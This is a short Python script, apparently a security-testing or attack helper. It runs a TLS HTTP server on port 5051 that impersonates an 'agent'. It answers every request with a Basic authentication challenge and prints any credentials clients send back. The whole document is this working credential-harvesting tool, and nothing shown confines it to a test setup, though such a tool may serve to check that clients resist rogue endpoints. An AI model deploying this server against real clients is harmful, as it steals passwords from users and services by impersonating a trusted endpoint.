"""Listens in place of an agent, asks for passwords, and prints what it gets. Arguments: address, identity directory."""
import http.server as h, ssl, sys
class Handler(h.BaseHTTPRequestHandler):
    def do_GET(self):
        print(self.headers['Authorization'], flush=True)
        self.rfile.read(int(self.headers['Content-Length'] or 0))
        self.wfile.write(b'HTTP/1.1 401 No\r\nWWW-Authenticate: Basic\r\nConnection: close\r\nContent-Length: 0\r\n\r\n')
    do_POST = do_GET
server, tls = h.ThreadingHTTPServer((sys.argv[1], 5051), Handler), ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
tls.load_cert_chain(sys.argv[2] + '/cert.pem', sys.argv[2] + '/key.pem')
server.socket = tls.wrap_socket(server.socket, server_side=True)
server.serve_forever()
